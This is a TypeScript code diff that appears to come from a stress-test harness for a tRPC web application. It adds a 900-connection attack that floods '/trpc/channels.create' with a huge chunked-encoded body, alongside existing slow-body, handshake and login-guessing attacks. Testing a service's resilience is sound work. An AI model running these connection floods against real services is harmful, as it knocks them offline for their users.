@@ -22,6 +22,7 @@ const attackers: Record<AttackName, { connections: number; attack: Attack }> = {
   frames: { connections: 16, attack: sendFrames },
   answers: { connections: 300, attack: leaveAnswers },
   calls: { connections: 16, attack: makeCalls },
+  chunks: { connections: 900, attack: sendChunks },
   handshakes: { connections: 32, attack: shakeHands },
   bodies: { connections: 900, attack: holdBody },
   logins: { connections: 32, attack: guess },
@@ -131,6 +132,19 @@ async function holdBody(plan: AttackPlan): Promise<void> {
   const socket = await openSocket(plan)
   socket.resume()
   socket.write(request(plan, '/trpc/auth.login', 'x'.repeat(largeBodyBytes)).slice(0, -1))
+  done += 1
+  await once(socket, 'close')
+}
+
+const tinyChunks = Buffer.from('1\r\nx\r\n'.repeat(largeBodyBytes))
+
+async function sendChunks(plan: AttackPlan): Promise<void> {
+  const socket = await openSocket(plan)
+  socket.resume()
+  socket.write(
+    request(plan, '/trpc/channels.create', '').replace('Content-Length: 0', 'Transfer-Encoding: chunked'),
+  )
+  socket.write(tinyChunks)
   done += 1
   await once(socket, 'close')
 }
